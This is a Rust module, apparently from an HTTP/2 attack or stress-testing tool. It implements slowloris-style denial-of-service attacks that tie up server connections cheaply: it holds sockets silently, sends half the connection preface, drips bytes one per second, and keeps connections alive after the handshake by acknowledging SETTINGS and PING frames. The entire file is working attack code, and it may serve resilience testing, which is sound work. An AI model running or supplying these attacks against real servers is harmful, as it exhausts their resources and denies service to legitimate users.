//! Attacks that hold connections open at almost no cost to the attacker.

use std::{io, time::Duration};

use tokio::{
    io::{AsyncReadExt, AsyncWriteExt},
    net::TcpStream,
    time::sleep,
};

use super::{
    AttackState, floods,
    frames::{ACK, HEADER_BYTES, PING, PREFACE, SETTINGS, frame, handshake},
};

/// HTTP/2 flow control window, in bytes, that an attacker advertises on the connections that it holds open.
const WINDOW_BYTES: u32 = 65_535;
/// Delay between bytes when data is sent one byte at a time.
const BYTE_INTERVAL: Duration = Duration::from_secs(1);
/// Maximum payload size of a frame from the server.
const FRAME_BYTES_MAX: usize = 16 * 1024;

/// Keeps the connection open without sending anything, until the server closes it.
pub(super) async fn silent(stream: TcpStream) -> io::Result<()> {
    let (read, _write) = stream.into_split();
    floods::discard(read).await
}

/// Sends half of the HTTP/2 preface, then stays idle until the server closes the connection.
pub(super) async fn half_open(crowd: &AttackState, mut stream: TcpStream) -> io::Result<()> {
    let half = &PREFACE[..PREFACE.len() / 2];
    stream.write_all(half).await?;
    crowd.sent(half.len());
    silent(stream).await
}

/// Sends `bytes` at one byte per second, starting over after the last byte, until the server closes the connection.
pub(super) async fn byte_by_byte(crowd: &AttackState, stream: TcpStream, bytes: &[u8]) -> io::Result<()> {
    let (read, mut write) = stream.into_split();
    let drip = async {
        for byte in bytes.iter().cycle() {
            write.write_all(&[*byte]).await?;
            crowd.sent(1);
            sleep(BYTE_INTERVAL).await;
        }
        Ok(())
    };
    tokio::select! {
        read = floods::discard(read) => read,
        dripped = drip => dripped,
    }
}

/// Completes the HTTP/2 handshake, sends `frames`, and then keeps the connection alive by acknowledging SETTINGS and
/// PING frames.
pub(super) async fn hold_after_handshake(crowd: &AttackState, mut stream: TcpStream, frames: &[u8]) -> io::Result<()> {
    let begin = [handshake(WINDOW_BYTES), frames.to_vec()].concat();
    stream.write_all(&begin).await?;
    crowd.sent(begin.len());
    let mut header = [0; HEADER_BYTES];
    let mut payload = vec![0; FRAME_BYTES_MAX];
    loop {
        stream.read_exact(&mut header).await?;
        let length = u32::from_be_bytes([0, header[0], header[1], header[2]]) as usize;
        let payload = payload.get_mut(..length).ok_or_else(|| io::Error::other("the frame is too long"))?;
        stream.read_exact(payload).await?;
        let answer = match (header[3], header[4] & ACK) {
            (SETTINGS, 0) => frame(SETTINGS, ACK, 0, &[]),
            (PING, 0) => frame(PING, ACK, 0, payload),
            _ => continue,
        };
        stream.write_all(&answer).await?;
        crowd.sent(answer.len());
    }
}
